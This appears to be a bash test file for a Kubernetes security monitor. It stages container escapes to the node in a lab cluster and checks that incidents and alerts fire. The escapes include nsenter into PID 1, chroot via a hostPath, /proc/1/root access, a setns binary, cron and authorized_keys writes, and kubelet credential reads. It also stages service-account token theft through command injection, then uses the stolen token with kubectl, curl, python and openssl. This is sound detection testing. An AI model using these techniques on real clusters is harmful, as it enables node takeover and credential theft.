# Checks that escapes to a node and stolen service account tokens reach people. Sourced by test.sh.
#
# A test node has its own /etc and /var/lib, and shares everything else with this machine. The
# escapes must write only there.

readonly escape_image=localhost/escape:1 token_path=/var/run/secrets/kubernetes.io/serviceaccount/token

build_escape_image() {
  copy_programs escape chroot ln nsenter wc
  cp escape/usr/bin/{cat,kubelet}
  cc -static -x c -o escape/usr/bin/enter - <<'END'
#define _GNU_SOURCE
#include <fcntl.h>
#include <sched.h>
int main(void) { return setns(open("/proc/1/ns/mnt", O_RDONLY), 0) || creat("/etc/cron.d/compiled", 0644) < 0; }
END
  import_image escape $escape_image
}

# run_in_pod NAME SPEC HOST_PATH SCRIPT: runs a pod on node-2, with HOST_PATH at /data. The pod is
# privileged if it has any SPEC.
run_in_pod() {
  jq --null-input --arg name "$1" --argjson spec "$2" --arg path "$3" --arg script "$4" --arg image $escape_image '{
    apiVersion: "v1", kind: "Pod", metadata: {$name},
    spec: ($spec + {
      nodeName: "node-2", restartPolicy: "Never", volumes: [{name: "data", hostPath: {$path}}],
      containers: [{
        name: "main", $image, command: ["sh", "-ec", $script + "; sleep 3"], securityContext: {privileged: ($spec != {})},
        volumeMounts: [{name: "data", mountPath: "/data"}]
      }]
    })
  }' | kubectl -n lab create -f -
  kubectl -n lab wait "pod/$1" --for 'jsonpath={.status.phase}=Succeeded' --timeout 3m
}

# origin_satisfies ORIGIN FILTER: tests the open incident of a workload or a Kubernetes user
origin_satisfies() {
  local id
  id=$(ctl incidents list --status open --output json | jq --slurp --exit-status --raw-output --arg origin "$1" \
    '.[] | select(.origin | (if .name == "" then .user else .name end) == $origin) | .id') || return
  ctl incidents show "$id" --output json >incident.json && jq --exit-status "$2" incident.json
}

# is_listed_on_node POD PATH
is_listed_on_node() {
  on_node node-2 test -e "$2" && origin_satisfies "lab/$1" '.incident.priority == "Critical"' &&
    ctl incidents show "$(jq --raw-output .incident.id incident.json)" | grep -F " $2 on node-2 (changed by"
}

has_rule() { origin_satisfies "$1" "any(.incident.rules[]; .name == \"$2\")"; } # has_rule ORIGIN RULE

is_only_privileged() { # is_only_privileged POD
  ctl alerts list --condition "k8s.pod.name = $1" --output json |
    jq --slurp --exit-status 'map(.rule) == ["Privileged container started"]'
}

test_node_access() {
  step 'page for five ways of reaching the node, and list their files there'
  local host_pid='{"hostPID": true}' key=/var/lib/deploy/.ssh/authorized_keys
  on_node node-2 mkdir -p /etc/cron.d /var/lib/empty "${key%/*}"
  run_in_pod nsenter "$host_pid" /var/lib/empty \
    "nsenter -t 1 -m -u -i -n -p -- sh -c 'cat /etc/kubernetes/kubelet.conf | wc -c; echo dummy >>$key'"
  run_in_pod chroot {} / "chroot /data sh -c ': >/etc/cron.d/chroot'"
  run_in_pod proc "$host_pid" /var/lib/empty 'cd /proc/1/root/etc; : >cron.d/proc'
  run_in_pod mount {} /etc/cron.d 'ln -s /dev/null /data/mount'
  run_in_pod compiled "$host_pid" /var/lib/empty enter

  expect is_listed_on_node nsenter $key
  for name in chroot proc mount compiled; do expect is_listed_on_node $name /etc/cron.d/$name; done
  has_rule lab/nsenter 'Node credentials read from a container'
  for name in nsenter chroot compiled; do expect grep -q "lab/$name [^.]*escaped to node node-2" received.jsonl; done
  for name in proc mount; do expect is_in_chat "changed /etc/cron.d/$name on node node-2"; done

  step "warn about other pods' tokens, but not about ordinary files"
  run_in_pod tokens {} /var/lib/kubelet/pods 'cat /data/*/volumes/kubernetes.io~projected/*/token | wc -c'
  expect has_rule lab/tokens 'Node credentials read from a container'
  run_in_pod disguised "$host_pid" /etc/kubernetes 'kubelet /data/kubelet.conf | wc -c'
  expect has_rule lab/disguised 'Node credentials read from a container'

  step 'recognize an entrypoint that shares a PID namespace'
  local script="cat $token_path /data/etc/hostname | wc -c; : >/data/var/lib/empty/state"
  run_in_pod host-pid "$host_pid" / "$script"
  run_in_pod shared-pid '{"shareProcessNamespace": true}' /var/lib/empty "cat $token_path | wc -c; : >/etc/app.conf"
  for name in host-pid shared-pid; do expect is_only_privileged $name; done
}

as_thief() { kubectl --kubeconfig thief.conf "$@"; }
is_stolen() { ship_audit_log && has_rule "system:serviceaccount:$1:default" 'Service account token may be stolen'; }

steal_token() { # steal_token NAMESPACE
  deploy_checkout "$1" 1
  kubectl -n "$1" create rolebinding edit --clusterrole edit --serviceaccount "$1:default"
  pod=$(kubectl -n "$1" get pods -o 'jsonpath={.items[0].metadata.name}')
  token=$(fetch "http://$(kubectl -n "$1" get pod "$pod" -o 'jsonpath={.status.podIP}')/cgi-bin/order" \
    --data-binary "cat $token_path"$'\n')
  cat >thief.conf <<END
{"current-context": "thief", "contexts": [{"name": "thief", "context": {"cluster": "test", "user": "thief"}}],
 "clusters": [{"name": "test", "cluster": {"server": "https://$control_plane:6443", "insecure-skip-tls-verify": true}}],
 "users": [{"name": "thief", "user": {"token": "$token"}}]}
END
}

test_stolen_tokens() {
  local pod token
  step 'add up what a thief does with kubectl, and relate it to the workload'
  steal_token market
  as_thief auth can-i --list -n market >/dev/null
  for resource in secrets pods nodes clusterroles; do expect_failure Forbidden as_thief get $resource --all-namespaces; done
  as_thief -n market get secrets
  as_thief -n market create token default --duration 8760h >/dev/null
  kubectl --kubeconfig thief.conf -n market port-forward "pod/$pod" :80 >forwarding &
  expect grep Forwarding forwarding
  kill $!
  as_thief -n market exec "$pod" -- cat /etc/shadow

  expect is_stolen market
  for rule in "Pod's token used by a command-line client" 'Service account listed its permissions' 'Secrets listed' \
    'Service account denied several requests' 'Long-lived service account token requested'; do
    has_rule system:serviceaccount:market:default "$rule"
  done
  ctl alerts list --rule 'Port forwarded*' | grep 'Port forwarded'
  expect is_in_chat 'Service account token may be stolen'
  expect origin_satisfies "market/$pod" \
    'any(.related[]; .relation == "token" and .incident.origin.name == "market/checkout")'
  expect has_rule lab/tokens 'Pod created with host access'

  step 'count every sign that one request gives'
  steal_token brief
  as_thief -n brief get secrets
  as_thief -n brief create token default --duration 8760h >/dev/null
  expect is_stolen brief

  for client in python curl openssl; do
    step "add up what a thief does with $client"
    steal_token $client
    for path in nodes secrets persistentvolumes namespaces/$client/secrets; do
      "request_with_$client" GET $path
    done
    "request_with_$client" POST namespaces/$client/serviceaccounts/default/token '{"spec": {"expirationSeconds": 9999999}}'
    expect is_stolen $client
  done
}

# Each of these takes METHOD PATH [BODY].
request_with_python() {
  TOKEN=$token python3 - "$control_plane:6443" "$@" <<'END'
import http.client, os, ssl, sys
server, method, path, *body = sys.argv[1:]
connection = http.client.HTTPSConnection(server, context=ssl._create_unverified_context())
headers = {"Authorization": f"Bearer {os.environ['TOKEN']}", "Content-Type": "application/json"}
connection.request(method, f"/api/v1/{path}", "".join(body), headers)
print(path, connection.getresponse().status)
END
}

request_with_curl() {
  curl --silent --insecure --noproxy '*' --output /dev/null --write-out "$2 %{http_code}\n" --user-agent ledger/1.0 \
    --header @- --request "$1" --json "${3:-}" "https://$control_plane:6443/api/v1/$2" <<<"Authorization: Bearer $token"
}

request_with_openssl() {
  local body=${3:-}
  printf '%s\r\n' "$1 /api/v1/$2 HTTP/1.0" "Authorization: Bearer $token" 'Content-Type: application/json' \
    "Content-Length: ${#body}" '' "$body" | { openssl s_client -quiet -connect "$control_plane:6443" 2>/dev/null || true; } | grep ^HTTP
}

test_escapes() {
  local namespace=tiercel-escapes name resource rule path client
  : >received.jsonl
  serve python3 "$root/dev/lab/server.py" received.jsonl /bin/sleep
  local chat_server=$!
  install_with_audit --values <(echo "aggregator: {config: {route: {receiver: chat},
    receivers: [{name: chat, slack: {url: 'http://$control_plane/slack'}}]}}")
  build_escape_image
  build_checkout_image
  kubectl create namespace lab
  expect kubectl -n lab get serviceaccount default

  test_node_access
  test_stolen_tokens

  kill "$chat_server"
  kubectl delete namespace lab market brief python curl openssl
  uninstall
}
